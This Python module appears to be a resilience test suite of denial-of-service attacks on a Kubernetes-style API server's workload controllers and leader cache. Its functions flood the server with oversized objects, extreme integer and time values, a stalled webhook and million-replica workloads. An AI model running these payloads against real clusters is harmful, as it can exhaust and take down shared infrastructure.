"""Attacks on the controllers of workloads, and on the leader's other readers of its cache."""

import socket
import time

from attacker import MERGE_PATCH, PODS, pod_spec

CORE = "/api/v1/namespaces/default"
APPS = "/apis/apps/v1/namespaces/default"
BATCH = "/apis/batch/v1/namespaces/default"
BUDGETS = "/apis/policy/v1/namespaces/default/poddisruptionbudgets"
SCALERS = "/apis/autoscaling/v2/namespaces/default/horizontalpodautoscalers"
INT32_MAX, INT64_MAX = 2**31 - 1, 2**63 - 1
FIRST_TIME, LAST_TIME = "0000-01-01T00:00:00Z", "9999-12-30T21:59:59Z"
# No ReplicaSet adopts a pod with this owner.
OWNER = {"apiVersion": "x.example/v1", "kind": "X", "name": "x", "uid": "x", "controller": True}


def named(name, **fields):
    return {"metadata": {"name": name}} | fields


def waiting_spec(**fields):
    """The spec of a pod that no scheduler takes."""
    return pod_spec(schedulerName="nobody", **fields)


def workload(name, pod=None, **spec):
    labels = {"app": name}
    template = {"metadata": {"labels": labels}, "spec": pod or waiting_spec()}
    return {"metadata": {"name": name}, "spec": {"selector": {"matchLabels": labels}, "template": template} | spec}


def job(name, **spec):
    return {"metadata": {"name": name}, "spec": {"template": {"spec": waiting_spec(restartPolicy="Never")}} | spec}


def scaler(name, target, metrics):
    reference = {"apiVersion": "apps/v1", "kind": "ReplicaSet", "name": target}
    return {"metadata": {"name": name}, "spec": {"scaleTargetRef": reference, "maxReplicas": 1_000, "metrics": metrics}}


def set_status(attacker, path, **status):
    return attacker.ask("PATCH", f"{path}/status", {"status": status}, MERGE_PATCH)


def long_selector():
    """A selector at the bounds, which selects the label `app`."""
    prefix = ".".join(["k" * 60] * 4)
    others = [{"key": f"{prefix}/k{key}", "operator": "NotIn", "values": [f"{value:063}" for value in range(10)]} for key in range(99)]
    return {"matchExpressions": [{"key": "app", "operator": "Exists"}] + others}


def failed_indexes(attacker):
    """The status of a Job says that two billion indexes have failed."""
    attacker.must("POST", f"{BATCH}/jobs", job("j", completionMode="Indexed", completions=INT32_MAX, parallelism=2, backoffLimitPerIndex=1))
    time.sleep(0.5)
    set_status(attacker, f"{BATCH}/jobs/j", failedIndexes=f"0-{INT32_MAX - 3}")
    attacker.ask("PATCH", f"{BATCH}/jobs/j", {"spec": {"parallelism": 3}}, MERGE_PATCH)
    time.sleep(4)


def large_claim_templates(attacker):
    """A StatefulSet wants 500 pods at once, each with claims of 40,000 values."""
    labels = {f"l{number}": "" for number in range(1_000)}
    claim = {"accessModes": ["ReadWriteOnce"], "storageClassName": "none", "resources": {"requests": {"storage": "1"}}}
    claims = [{"metadata": {"name": f"c{number}", "labels": labels}, "spec": claim} for number in range(40)]
    attacker.must("POST", f"{APPS}/statefulsets", workload("s", replicas=500, podManagementPolicy="Parallel", volumeClaimTemplates=claims))
    time.sleep(5)


def many_outside_metrics(attacker):
    """Autoscalers with as many metrics as are allowed scale a workload with the longest selector."""
    attacker.must("POST", f"{APPS}/replicasets", workload("r", replicas=1, selector=long_selector()))
    for number, count in enumerate([1_024] * 20 + [64] * 200):
        metrics = [{"type": "Pods", "pods": {"metric": {"name": f"m{number}-{at}"}, "target": {"type": "AverageValue", "averageValue": "1"}}} for at in range(count)]
        attacker.ask("POST", SCALERS, scaler(f"h{number}", "r", metrics))
    time.sleep(5)


def metrics_of_many_containers(attacker):
    """An autoscaler with as many metrics as are allowed scales 150 pods of 256 containers."""
    containers = [{"name": f"c{number}", "image": "i", "resources": {"requests": {"cpu": "1m"}}} for number in range(256)]
    for number in range(150):
        attacker.must("POST", PODS, {"metadata": {"name": f"p{number}", "labels": {"app": "r"}, "ownerReferences": [OWNER]}, "spec": waiting_spec(containers=containers)})
    attacker.must("POST", f"{APPS}/replicasets", workload("r", replicas=1))
    metric = {"type": "Resource", "resource": {"name": "cpu", "target": {"type": "AverageValue", "averageValue": "1"}}}
    attacker.ask("POST", SCALERS, scaler("h", "r", [metric] * 1_024))
    attacker.must("POST", SCALERS, scaler("allowed", "r", [metric] * 64))
    time.sleep(4)


def eviction_with_large_budgets(attacker):
    """A small eviction request has to read up to 100 large PodDisruptionBudgets that select its pod."""
    attacker.must("POST", PODS, {"metadata": {"name": "p", "labels": {"app": "p"}}, "spec": waiting_spec()})
    set_status(attacker, f"{PODS}/p", phase="Running")
    metadata = {"annotations": {f"{number:x}": "" for number in range(40_000)}}

    def create(number):
        attacker.must("POST", BUDGETS, {"metadata": metadata | {"name": f"b{number}"}, "spec": {"minAvailable": 1, "selector": {}}})

    attacker.repeat(create, 100, threads=2, seconds=10)
    attacker.repeat(lambda _: attacker.ask("POST", f"{PODS}/p/eviction", {"apiVersion": "policy/v1", "kind": "Eviction", "metadata": {"name": "p"}}), 8, seconds=5)


def bursts_that_wait_for_a_webhook(attacker):
    """150 ReplicaSets want 500 pods each, while a webhook for pods does not answer."""
    with socket.create_server(("127.0.0.1", 0), backlog=4_096) as silent:
        rule = {"operations": ["CREATE"], "apiGroups": [""], "apiVersions": ["v1"], "resources": ["pods"]}
        webhook = {"name": "a.b.example", "clientConfig": {"url": f"https://127.0.0.1:{silent.getsockname()[1]}/"}, "rules": [rule]}
        webhook |= {"sideEffects": "None", "admissionReviewVersions": ["v1"], "timeoutSeconds": 30}
        attacker.must("POST", "/apis/admissionregistration.k8s.io/v1/validatingwebhookconfigurations", {"metadata": {"name": "w"}, "webhooks": [webhook]})
        containers = [{"name": "c", "image": "i", "args": ["a" * 30_000]}]
        for number in range(150):
            attacker.must("POST", f"{APPS}/replicasets", workload(f"r{number}", waiting_spec(containers=containers), replicas=500))
        time.sleep(5)


def adoption_of_large_pods(attacker):
    """A ReplicaSet adopts 100 large pods with one batch of small patches."""
    metadata = {"labels": {"app": "r"}, "annotations": {f"{number:x}": "" for number in range(45_000)}}
    attacker.repeat(lambda number: attacker.must("POST", PODS, {"metadata": metadata | {"name": f"p{number}"}, "spec": waiting_spec()}), 100, threads=3, seconds=14)
    attacker.must("POST", f"{APPS}/replicasets", workload("r", replicas=100))
    time.sleep(10)


def many_container_statuses(attacker):
    """Each of many concurrent changes of a pod's status is the reason for 4,000 Events."""
    for number in range(48):
        attacker.must("POST", PODS, {"metadata": {"name": f"p{number}"}, "spec": waiting_spec()})

    def change(number):
        status = {"image": "", "imageID": "", "ready": False, "restartCount": 0, "containerID": str(number), "state": {"waiting": {"message": str(number)}}}
        statuses = [status | {"name": f"c{at}"} for at in range(1_024)]
        set_status(attacker, f"{PODS}/p{number % 48}", containerStatuses=statuses, initContainerStatuses=statuses)

    attacker.repeat(change, 1_000, threads=48, seconds=6)


def extreme_values(attacker):
    """Specs and statuses have the largest and the smallest numbers and times."""
    for at, (number, moment) in enumerate([(INT32_MAX, LAST_TIME), (-INT32_MAX - 1, FIRST_TIME)]):
        name = f"x{at}"
        attacker.must("POST", f"{APPS}/replicasets", workload(name, replicas=1))
        attacker.must("POST", PODS, {"metadata": {"name": name, "labels": {"app": name}, "ownerReferences": [OWNER]}, "spec": waiting_spec()})
        ready = {"type": "Ready", "status": "True", "lastTransitionTime": moment}
        set_status(attacker, f"{PODS}/{name}", phase="Running", startTime=moment, conditions=[ready])
        metric = {"type": "Resource", "resource": {"name": "cpu", "target": {"type": "AverageValue", "averageValue": "1"}}}
        attacker.must("POST", SCALERS, scaler(name, name, [metric]))
        attacker.must("POST", BUDGETS, {"metadata": {"name": name}, "spec": {"minAvailable": INT32_MAX, "selector": {}}})
        set_status(attacker, f"{BUDGETS}/{name}", disruptedPods={name: moment})
        attacker.must("POST", f"{BATCH}/jobs", job(name, completions=INT32_MAX, activeDeadlineSeconds=INT64_MAX, ttlSecondsAfterFinished=INT32_MAX))
        set_status(attacker, f"{BATCH}/jobs/{name}", startTime=moment, succeeded=number, failed=number, uncountedTerminatedPods={"succeeded": ["a"], "failed": ["b"]})
        for zone, schedule in enumerate(["@every 1s", "0 0 30 2 *", "* * * * *"]):
            for deadline in (None, INT64_MAX):
                cron = f"{name}-{zone}-{deadline or 0}"
                spec = {"schedule": schedule, "timeZone": "Pacific/Apia", "startingDeadlineSeconds": deadline, "jobTemplate": {"spec": job("")["spec"]}}
                attacker.must("POST", f"{BATCH}/cronjobs", {"metadata": {"name": cron}, "spec": spec})
                set_status(attacker, f"{BATCH}/cronjobs/{cron}", lastScheduleTime=moment, lastSuccessfulTime=moment)
        for plural in ("deployments", "statefulsets", "daemonsets"):
            other = f"{plural}{at}"
            attacker.must("POST", f"{APPS}/{plural}", workload(other, minReadySeconds=INT32_MAX - 1, progressDeadlineSeconds=INT32_MAX, ordinals={"start": INT32_MAX - at}))
            set_status(attacker, f"{APPS}/{plural}/{other}", collisionCount=number, replicas=number, updatedReplicas=number)
        attacker.must("POST", "/api/v1/nodes", {"metadata": {"name": name}, "spec": {"taints": [{"key": "k", "effect": "NoExecute", "timeAdded": moment}]}})
        set_status(attacker, f"/api/v1/nodes/{name}", conditions=[ready | {"status": "Unknown"}])
        attacker.must("POST", PODS, {"metadata": {"name": f"on-{name}"}, "spec": pod_spec(nodeName=name, tolerations=[{"operator": "Exists", "effect": "NoExecute", "tolerationSeconds": INT64_MAX}])})
    time.sleep(2)


def selector_with_revision_label(attacker):
    """A DaemonSet and a StatefulSet select by the label that differs for each of their revisions."""
    for kind in ["daemonsets", "statefulsets"]:
        selecting = workload(kind)
        selecting["spec"]["selector"]["matchLabels"]["controller-revision-hash"] = "x"
        attacker.ask("POST", f"{APPS}/{kind}", selecting)
    time.sleep(5)
    count = len(attacker.must("GET", f"{APPS}/controllerrevisions")["items"])
    assert count <= 2, f"{count} revisions"


def secrets_times_volumes(attacker):
    """Thousands of volumes name a Secret with a long name. Then a thousand other Secrets are deleted at once."""
    source = {"driver": "smb.csi.k8s.io", "volumeHandle": "h", "nodeStageSecretRef": {"namespace": "default", "name": "s" * 15_000}}
    spec = {"accessModes": ["ReadWriteOnce"], "capacity": {"storage": "1"}, "csi": source}
    attacker.repeat(lambda n: attacker.ask("POST", f"{CORE}/secrets", named(f"s{n}")), 1_000, seconds=3)
    attacker.repeat(lambda n: attacker.ask("POST", "/api/v1/persistentvolumes", named(f"v{n}", spec=spec)), 4_000, seconds=8)
    attacker.ask("DELETE", f"{CORE}/secrets")
    time.sleep(2)


def claims_times_waiting_pods(attacker):
    """Thousands of pods wait for the same claims, and many requests change these claims at once."""
    claim = {"accessModes": ["ReadWriteOnce"], "storageClassName": "none", "resources": {"requests": {"storage": "1"}}}
    names = [f"c{n}" for n in range(8)]
    for name in names:
        attacker.must("POST", f"{CORE}/persistentvolumeclaims", named(name, spec=claim))
    spec = pod_spec(volumes=[{"name": name, "persistentVolumeClaim": {"claimName": name}} for name in names])
    attacker.repeat(lambda n: attacker.ask("POST", PODS, named("p" * 200 + str(n), spec=spec)), 6_000, seconds=12)
    change = lambda n: attacker.ask("PATCH", f"{CORE}/persistentvolumeclaims/c{n % 8}", {"metadata": {"annotations": {"a": str(n)}}}, MERGE_PATCH)
    attacker.repeat(change, 10_000, threads=200, seconds=4)


def released_pods_with_dense_statuses(attacker):
    """Pods get statuses that are small as JSON and large when decoded. When the leader has released them, a Service selects them all."""
    statuses = [{"name": "c"}] * 1_000
    status = {"status": dict.fromkeys(["containerStatuses", "initContainerStatuses", "ephemeralContainerStatuses"], statuses)}
    spec = pod_spec(schedulerName="nobody")

    def add(number):
        attacker.ask("POST", PODS, {"metadata": {"name": f"p{number}", "labels": {"a": "b"}}, "spec": spec})
        attacker.ask("PATCH", f"{PODS}/p{number}/status", status, MERGE_PATCH)
        # The leader keeps the pods of the last 500 changes decoded.
        for other in range(2):
            attacker.ask("PATCH", f"{PODS}/small", {"metadata": {"annotations": {"a": f"{number} {other}"}}}, MERGE_PATCH)

    attacker.must("POST", PODS, named("small", spec=spec))
    attacker.repeat(add, 1_000, threads=4, seconds=15)
    attacker.ask("POST", f"{CORE}/services", named("all", spec={"selector": {"a": "b"}, "ports": [{"port": 80}]}))
    time.sleep(3)


def deletion_of_large_pods(attacker):
    """One request deletes hundreds of pods that each name 3,000 ConfigMaps."""
    containers = [
        {"name": f"c{one}", "image": "i", "envFrom": [{"configMapRef": {"name": f"m{one}-{n}"}} for n in range(1_000)]} for one in range(3)
    ]
    attacker.must("POST", "/api/v1/nodes", named("fake"))
    spec = pod_spec(containers=containers, nodeName="fake", tolerations=[{"operator": "Exists"}])
    attacker.repeat(lambda n: attacker.ask("POST", PODS, named(f"p{n}", spec=spec)), 400, threads=4, seconds=10)
    attacker.ask("DELETE", PODS, node=attacker.follower)
    time.sleep(2)


def large_templates_at_once(attacker):
    """Thirty ReplicaSets with a template of a megabyte are scaled up at once."""
    spec = pod_spec(nodeSelector={"no": "where"}, containers=[{"name": "c", "image": "i", "args": ["x" * 100_000] * 10}])
    for number in range(30):
        attacker.must("POST", f"{APPS}/replicasets", workload(f"r{number}", spec, replicas=0))
    attacker.repeat(lambda n: attacker.ask("PATCH", f"{APPS}/replicasets/r{n}/scale", {"spec": {"replicas": 5_000}}, MERGE_PATCH), 30, threads=30)
    time.sleep(15)


def million_replicas(attacker):
    """The controllers create pods as fast as they may."""
    attacker.must("POST", f"{APPS}/deployments", workload("d", pod_spec(nodeSelector={"no": "node"}), replicas=1_000_000))
    time.sleep(20)
